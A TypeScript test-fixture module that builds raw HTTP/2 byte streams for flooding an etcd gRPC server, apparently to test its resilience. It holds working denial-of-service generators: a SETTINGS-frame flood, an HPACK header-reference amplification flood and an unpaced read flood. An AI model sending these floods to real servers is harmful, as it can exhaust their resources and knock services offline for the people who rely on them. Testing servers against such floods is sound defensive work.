/**
 * What one connection can send to keep a member busy, as bytes: see `floods.test.ts`. Each flood is legal
 * HTTP/2 that a plain client library would not send.
 */
import { envelope, rangeMessage } from "./grpc-fixture.ts";
import { BlockWriter, frame, uint32 } from "./http2-peer.ts";

const PREFACE = Buffer.from("PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n", "latin1");
const RANGE = [
  ...[":method", "POST", ":scheme", "http", ":path", "/etcdserverpb.KV/Range"],
  ...[":authority", "flood", "content-type", "application/grpc", "te", "trailers"],
];
const END_STREAM = 1;
const END_HEADERS = 4;
const INITIAL_WINDOW = 4;

/** The window of the connection is as large as it gets, so that answers are not what a flood waits for. */
function opening(): Buffer {
  return Buffer.concat([PREFACE, frame(4, 0, 0), frame(8, 0, 0, uint32(0x7fff0000))]);
}

/** Open calls, then SETTINGS frames that name the initial window as often as fits. */
export function settingsFlood(calls: number, frames: number): Buffer {
  const parts = [opening()];
  const block = new BlockWriter().block(RANGE);
  for (let i = 0; i < calls; i++) parts.push(frame(1, END_HEADERS, i * 2 + 1, block));
  const values = Buffer.alloc(2730 * 6);
  for (let i = 0; i < 2730; i++) {
    values.writeUInt16BE(INITIAL_WINDOW, i * 6);
    values.writeUInt32BE(65_535 + i, i * 6 + 2);
  }
  for (let i = 0; i < frames; i++) parts.push(frame(4, 0, 0, values));
  return Buffer.concat(parts);
}

/** Calls that each refer `references` times to a field of 3,700 bytes that was sent once. */
export function referenceFlood(calls: number, references: number): Buffer {
  const parts = [opening()];
  const plain = new BlockWriter().block(RANGE);
  const long = Buffer.from([0x40, 1, 0x61, 0x7f, 0xf5, 0x1b]);
  const first = Buffer.concat([plain, long, Buffer.alloc(3700, 0x78)]);
  parts.push(frame(1, END_HEADERS | END_STREAM, 1, first));
  for (let i = 1; i <= calls; i++) {
    // The counter keeps the blocks from being equal.
    const counter = Buffer.from([0, 1, 0x62, 7, ...Buffer.from(String(1_000_000 + i))]);
    const block = Buffer.concat([plain, Buffer.alloc(references, 0xbe), counter]);
    parts.push(frame(1, END_HEADERS | END_STREAM, i * 2 + 1, block));
  }
  return Buffer.concat(parts);
}

/** Ordinary reads of one key, sent without waiting for any answer. */
export function readFlood(calls: number): Buffer {
  const parts = [opening()];
  const block = new BlockWriter().block(RANGE);
  const message = envelope(rangeMessage("k"));
  for (let i = 0; i < calls; i++) {
    parts.push(frame(1, END_HEADERS, i * 2 + 1, block), frame(0, END_STREAM, i * 2 + 1, message));
  }
  return Buffer.concat(parts);
}
